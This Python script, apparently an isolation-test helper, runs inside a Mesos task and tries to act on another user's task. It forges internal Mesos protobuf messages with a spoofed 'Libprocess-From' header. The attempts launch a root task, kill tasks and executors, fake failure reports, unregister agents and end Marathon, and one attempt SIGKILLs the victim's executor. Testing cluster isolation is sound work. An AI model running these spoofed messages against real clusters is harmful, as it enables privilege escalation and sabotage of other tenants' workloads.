"""Runs in a task, and sends Mesos a message about another user's task: intruder.py ATTEMPT VICTIM

VICTIM is JSON with the ids and processes that a task can find out. Prints `sent`, or `refused` with the reason.
"""

import http.client
import json
import os
import signal
import socket
import struct
import sys
import time
from contextlib import closing

TASK_FAILED = 3
victim: dict[str, str] = json.loads(sys.argv[2])


def number(value: int) -> bytes:
    return bytes([value]) if value < 0x80 else bytes([value & 0x7F | 0x80]) + number(value >> 7)


def field(key: int, value: bytes | str | int | float) -> bytes:
    """Encodes a field in Protobuf's wire format."""
    if isinstance(value, int):
        return number(key << 3) + number(value)
    if isinstance(value, float):
        return number(key << 3 | 1) + struct.pack("<d", value)
    content = value.encode() if isinstance(value, str) else value
    return number(key << 3 | 2) + number(len(content)) + content


def id_field(key: int, name: str) -> bytes:
    return field(key, field(1, victim[name]))


def failure(origin: str) -> bytes:
    """Returns the message that the victim's task has failed."""
    uuid = bytes.fromhex("12345678123442348234") + os.urandom(6)
    status = id_field(1, "task") + field(2, TASK_FAILED) + id_field(5, "agent") + field(11, uuid)
    update = id_field(1, "framework") + id_field(2, "executor") + id_field(3, "agent") + field(4, status)
    return field(1, update + field(5, time.time()) + field(6, uuid)) + field(2, origin)


def task_of_root() -> bytes:
    """Returns the message with which a master starts a task."""
    framework = field(1, "root") + field(2, "intruder") + field(3, field(1, "intruder"))
    amounts = {"cpus": 0.1, "mem": 32.0}
    resources = b"".join(field(4, field(1, name) + field(2, 0) + field(3, field(1, one))) for name, one in amounts.items())
    task = field(1, "intruder") + field(2, field(1, "intruder")) + id_field(3, "agent") + resources
    return field(2, framework) + field(4, task + field(7, field(3, "touch /var/tmp/intruder")))


def send(receiver: str, origin: str, name: str, body: bytes) -> None:
    process, _, address = receiver.partition("@")
    with closing(http.client.HTTPConnection(address, timeout=5)) as connection:
        connection.request("POST", f"/{process}/mesos.internal.{name}Message", body, {"Libprocess-From": origin})
        reply = connection.getresponse()
        print("sent" if reply.status == http.client.ACCEPTED else f"refused with {reply.status}: {reply.read().decode()}")


agent, master, marathon, executor = (victim[f"{name}_process"] for name in ("agent", "master", "marathon", "executor"))
listener = socket.create_server(("", 0))
itself = f"intruder@{agent.partition('@')[2].partition(':')[0]}:{listener.getsockname()[1]}"
ATTEMPTS = {
    "start-task": (agent, master, "RunTask", task_of_root()),
    "end-task": (agent, master, "KillTask", id_field(1, "framework") + id_field(2, "task")),
    "end-task-as-marathon": (master, marathon, "KillTask", id_field(1, "framework") + id_field(2, "task")),
    "end-executor": (executor, agent, "ShutdownExecutor", b""),
    # The agent answers an unknown executor with the order to end.
    "end-executor-through-agent": (agent, executor, "RegisterExecutor", id_field(1, "framework") + id_field(2, "agent")),
    "report-to-agent": (agent, executor, "StatusUpdate", failure(agent)),
    "report-as-itself": (agent, itself, "StatusUpdate", failure(itself)),
    "report-to-master": (master, agent, "StatusUpdate", failure(agent)),
    "delete-volume": (agent, master, "CheckpointResources", b""),
    "remove-agent": (master, agent, "UnregisterSlave", id_field(1, "agent")),
    "end-marathon": (marathon, master, "FrameworkError", field(2, "the intruder ends Marathon")),
}
try:
    if sys.argv[1] == "kill-executor":
        os.kill(int(victim["executor_pid"]), signal.SIGKILL)
        print("sent")
    else:
        send(*ATTEMPTS[sys.argv[1]])
except OSError as error:
    print(f"refused: {error}")
